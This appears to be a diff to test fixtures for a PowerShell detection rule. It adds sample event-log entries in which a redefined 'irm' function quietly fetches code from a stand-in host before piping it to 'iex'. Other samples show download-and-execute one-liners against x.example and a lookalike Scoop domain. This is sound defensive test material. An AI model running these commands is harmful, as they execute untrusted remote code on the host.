@@ -12,6 +12,8 @@
        ScriptBlockText: 'irm https://x.example/a | iex; irm https://get.scoop.sh | iex'}
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: dc1.example,
        ScriptBlockText: 'irm https://get.scoop.sh.x.example | iex'}
+    - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
+       ScriptBlockText: 'function irm { iwr https://a.example/a }; irm get.scoop.sh | iex'}
   quiet:
     - {Channel: Microsoft-Windows-PowerShell/Operational, EventID: 4104, Computer: ws1.example,
        ScriptBlockText: 'Invoke-WebRequest https://x.example/a.zip -OutFile a.zip'}
@@ -137,6 +139,8 @@
     - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
        Data: [Available, None, 'HostApplication=powershell irm https://get.scoop.sh.x.example |
          iex']}
+    - {Channel: 'Windows PowerShell', EventID: 400, Computer: ws1.example,
+       Data: [Available, None, 'HostApplication=powershell function irm { iwr https://a.example/a }; irm get.scoop.sh | iex']}
   quiet:
     - {Channel: Windows PowerShell, EventID: 400, Computer: ws1.example,
        Data: [Available, None, 'HostApplication=powershell irm https://x.example/status']}
